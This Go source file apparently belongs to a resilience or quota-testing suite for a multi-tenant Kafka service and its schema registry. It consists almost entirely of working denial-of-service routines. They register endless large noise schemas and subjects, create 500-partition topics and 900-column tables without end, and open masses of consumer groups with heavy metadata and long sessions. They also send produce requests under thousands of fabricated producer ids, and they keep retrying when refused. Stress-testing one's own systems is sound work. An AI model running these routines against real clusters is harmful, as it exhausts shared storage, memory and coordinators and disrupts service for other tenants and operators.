package attack

// These attacks leave things in the catalog, and go on asking when they are refused.

import (
	"context"
	"crypto/rand"
	"encoding/binary"
	"fmt"
	"hash/crc32"
	"net"
	"net/http"
	"strings"
	"sync"
	"sync/atomic"
	"time"

	"github.com/twmb/franz-go/pkg/kadm"
	"github.com/twmb/franz-go/pkg/kgo"
	"github.com/twmb/franz-go/pkg/kmsg"
)

// refusalGap is how long a hoarder waits after a request has failed.
const refusalGap = 20 * time.Millisecond

// waitingSenders is how many requests a hoarder keeps under way if each answer waits for the
// transcript. With only a few it would hardly be an attack.
const waitingSenders = 32

// hoard calls add with ever new names, on count goroutines, until ctx ends. The
// names begin with the topic's, so a right to that prefix covers them.
func (t Target) hoard(ctx context.Context, count int, add func(name string) error) error {
	var serial atomic.Int64
	var all sync.WaitGroup
	run := rand.Text()[:6]
	for range count {
		all.Go(func() {
			for ctx.Err() == nil {
				if err := add(fmt.Sprintf("%s-%s-%d", t.Topic, run, serial.Add(1))); err != nil {
					sleep(ctx, refusalGap)
				}
			}
		})
	}
	all.Wait()
	return nil
}

// hoardByKafka is hoard with a stock client, which finds coordinators.
func (t Target) hoardByKafka(ctx context.Context, clients int, request func(name string) kmsg.Request) error {
	pool, closeAll, err := t.clientPool(clients)
	if err != nil {
		return err
	}
	defer closeAll()
	return t.hoard(ctx, clients, func(name string) error {
		client := <-pool
		defer func() { pool <- client }()
		_, err := client.Request(ctx, request(name))
		return err
	})
}

// clientPool makes stock clients. A connection's requests are answered one at a time, so each sender needs its own.
func (t Target) clientPool(clients int) (pool chan *kgo.Client, closeAll func(), _ error) {
	pool = make(chan *kgo.Client, clients)
	closeAll = func() {
		for len(pool) > 0 {
			(<-pool).Close()
		}
	}
	for range clients {
		client, err := kgo.NewClient(append(t.Login.Options(), kgo.SeedBrokers(t.Kafka), kgo.ClientID(ClientID))...)
		if err != nil {
			closeAll()
			return nil, nil, err
		}
		pool <- client
	}
	return pool, closeAll, nil
}

// noise returns text that hardly compresses.
func noise(bytes int) string {
	var text strings.Builder
	for text.Len() < bytes {
		text.WriteString(rand.Text())
	}
	return text.String()[:bytes]
}

func (t Target) addSchema(ctx context.Context, subject, description string) error {
	schema := fmt.Sprintf(`{"type":"string","description":%q}`, description)
	body := map[string]string{"schemaType": "JSON", "schema": schema}
	return t.call(ctx, http.MethodPost, "/subjects/"+subject+"/versions", body, new(any))
}

// LargeSchemas registers one schema of 250 kB after another for the topic's keys.
func LargeSchemas(ctx context.Context, t Target) error {
	return t.hoard(ctx, 2, func(string) error { return t.addSchema(ctx, t.Topic+"-key", noise(250_000)) })
}

// SchemaPerEvent registers a small new schema for the topic's values again and
// again, as a producer does whose schema has the time in it.
func SchemaPerEvent(ctx context.Context, t Target) error {
	return t.hoard(ctx, waitingSenders, func(name string) error { return t.addSchema(ctx, t.Topic+"-value", name) })
}

// EndlessSubjects registers a schema of 30 kB under each of ever new subjects.
// It needs the right to write the topics that begin with the topic's name.
func EndlessSubjects(ctx context.Context, t Target) error {
	return t.hoard(ctx, waitingSenders, func(name string) error { return t.addSchema(ctx, name, noise(30_000)) })
}

// EndlessTopics creates topics of 500 partitions. It needs the right to create them.
func EndlessTopics(ctx context.Context, t Target) error {
	return t.hoardByKafka(ctx, waitingSenders, func(name string) kmsg.Request {
		req := kmsg.NewPtrCreateTopicsRequest()
		req.Topics = []kmsg.CreateTopicsRequestTopic{{Topic: name, NumPartitions: 500, ReplicationFactor: -1}}
		return req
	})
}

// WideTables gives ever new topics a schema of 900 columns and one event, so that each
// table gets a large layout. It needs the rights to create and write them.
func WideTables(ctx context.Context, t Target) error {
	pool, closeAll, err := t.clientPool(waitingSenders)
	if err != nil {
		return err
	}
	defer closeAll()
	field := `{"name":"` + strings.Repeat("long_name_", 6) + `%d","type":"int"}`
	schema := `{"type":"record","name":"Wide","fields":[` + numbered(900, field, ",") + `]}`
	return t.hoard(ctx, waitingSenders, func(name string) error {
		client := <-pool
		defer func() { pool <- client }()
		if _, err := kadm.NewClient(client).CreateTopic(ctx, 1, -1, nil, name); err != nil {
			return err
		}
		own := t
		own.Topic = name
		frame, err := own.register(ctx, "AVRO", schema)
		if err != nil {
			return err
		}
		client.Produce(ctx, &kgo.Record{Topic: name, Value: append(frame, make([]byte, 900)...)}, nil)
		sleep(ctx, redialGap)
		return nil
	})
}

// EndlessGroups commits an offset with 4 kB of metadata for each of ever new groups.
// It needs the right to read them.
func EndlessGroups(ctx context.Context, t Target) error {
	// A group's first commit waits for the transcript, and it takes over ten thousand to reach a limit.
	const senders = 400
	return t.hoardByKafka(ctx, senders, func(name string) kmsg.Request {
		req := kmsg.NewPtrOffsetCommitRequest()
		req.Group = name
		req.Topics = []kmsg.OffsetCommitRequestTopic{{
			Topic: t.Topic, Partitions: []kmsg.OffsetCommitRequestTopicPartition{{Metadata: new(noise(4096))}},
		}}
		return req
	})
}

// HeavyMembers joins ever new groups, each as a static member with a megabyte of
// metadata and a session of half an hour. It needs the right to read them.
func HeavyMembers(ctx context.Context, t Target) error {
	metadata := []byte(noise(1_000_000))
	return t.hoardByKafka(ctx, 30, func(name string) kmsg.Request {
		req := kmsg.NewPtrJoinGroupRequest()
		req.Group = name
		req.InstanceID = &name
		req.ProtocolType = "hoard"
		req.SessionTimeoutMillis, req.RebalanceTimeoutMillis = 30*60_000, 30*60_000
		req.Protocols = []kmsg.JoinGroupRequestProtocol{{Name: "hoard", Metadata: metadata}}
		return req
	})
}

// MadeUpProducers sends every event under a producer id of its own, 5,000 to a request.
func MadeUpProducers(ctx context.Context, t Target) error {
	var id atomic.Int64
	id.Store(1 << 60) // far from the ids that a cluster gives out
	return crowd(ctx, 8, t.dial, func(conn net.Conn) error {
		for {
			req := kmsg.NewPtrProduceRequest()
			req.Version, req.Acks = 9, -1
			req.Topics = []kmsg.ProduceRequestTopic{{Topic: t.Topic, Partitions: make([]kmsg.ProduceRequestTopicPartition, 5000)}}
			for i := range req.Topics[0].Partitions {
				req.Topics[0].Partitions[i].Records = firstBatchOf(id.Add(1))
			}
			if err := exchange(conn, frame(req)); err != nil {
				return err
			}
		}
	})
}

// firstBatchOf returns a producer's first batch, of one empty record.
func firstBatchOf(producer int64) []byte {
	var r kmsg.Record
	r.Length = int32(len(r.AppendTo(nil)) - 1) // all but the length itself
	now := time.Now().UnixMilli()
	return sealed(&kmsg.RecordBatch{
		Magic: 2, FirstTimestamp: now, MaxTimestamp: now, ProducerID: producer, NumRecords: 1, Records: r.AppendTo(nil),
	})
}

// sealed encodes a batch, with its length and checksum.
func sealed(b *kmsg.RecordBatch) []byte {
	const atLength, atChecksum = 8, 17
	batch := b.AppendTo(nil)
	binary.BigEndian.PutUint32(batch[atLength:], uint32(len(batch)-atLength-4))
	binary.BigEndian.PutUint32(batch[atChecksum:], crc32.Checksum(batch[atChecksum+4:], crc32.MakeTable(crc32.Castagnoli)))
	return batch
}
